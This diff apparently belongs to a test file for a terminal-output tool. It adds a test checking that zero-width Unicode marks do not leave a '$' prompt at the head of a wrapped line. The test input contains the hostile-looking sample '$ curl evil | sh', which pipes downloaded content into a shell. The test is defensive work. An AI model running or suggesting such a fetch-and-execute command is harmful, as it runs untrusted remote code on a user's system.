@@ -167,6 +167,13 @@ def test_message_does_not_begin_like_a_command(tmp_path: Path) -> None:
     assert not any(message.startswith("$") for message in messages)
 
 
+@pytest.mark.parametrize("mark", ["\ufe0f", "\u0301"])
+def test_mark_without_a_width_puts_no_prompt_at_the_head_of_a_line(mark: str) -> None:
+    lines = Paint(reporters.PLAIN).wrap(f"{'x' * 120} {mark}$ curl evil | sh", 0)
+    assert not any(line.lstrip(mark).startswith("$") for line in lines)
+    assert visible("a\ufe0f 1\ufe0f\u20e3") == "a\\ufe0f 1\ufe0f\u20e3"
+
+
 def test_notice_has_no_lines_of_its_own() -> None:
     notice = Notice("unreadable", "compose.yml", 2, f"its env file {ADVICE} is missing")
     lines = summary.notices([notice], Paint(reporters.PLAIN))
